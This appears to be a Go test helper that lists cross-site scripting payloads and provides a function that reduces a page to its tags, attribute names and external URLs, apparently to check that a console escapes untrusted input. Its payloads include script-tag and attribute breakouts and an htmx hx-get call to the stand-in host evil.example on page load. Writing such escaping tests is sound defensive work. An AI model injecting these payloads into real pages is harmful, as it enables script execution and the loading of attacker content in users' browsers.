package consoletest

import (
	"strings"

	"golang.org/x/net/html"
)

// HostileTexts add a tag, an attribute or a URL to a page that does not escape them.
var HostileTexts = []string{
	`<img src=x onerror=alert(1)>`, `"><svg onload=alert(1)>`, `' onfocus=alert(1) autofocus x='`, `javascript:alert(1)`, `{{.}}`,
	`</code></pre><script>alert(1)</script>`, `x" hx-get="//evil.example" hx-trigger="load`,
}

// Skeleton lists tags with the names of their attributes, and URLs.
func Skeleton(page string) []string {
	var out []string
	for z := html.NewTokenizer(strings.NewReader(page)); ; {
		switch z.Next() {
		case html.ErrorToken:
			return out

		case html.StartTagToken, html.SelfClosingTagToken:
			tok := z.Token()
			var line strings.Builder
			line.WriteString(tok.Data)
			for _, a := range tok.Attr {
				line.WriteString(" " + a.Key)
				if u := strings.ToLower(a.Val); (a.Key == "href" || a.Key == "src" || a.Key == "action" || a.Key == "hx-get") &&
					!strings.HasPrefix(u, "/console/") && u != "#main" {
					line.WriteString("=" + u)
				}
			}
			out = append(out, line.String())
		}
	}
}
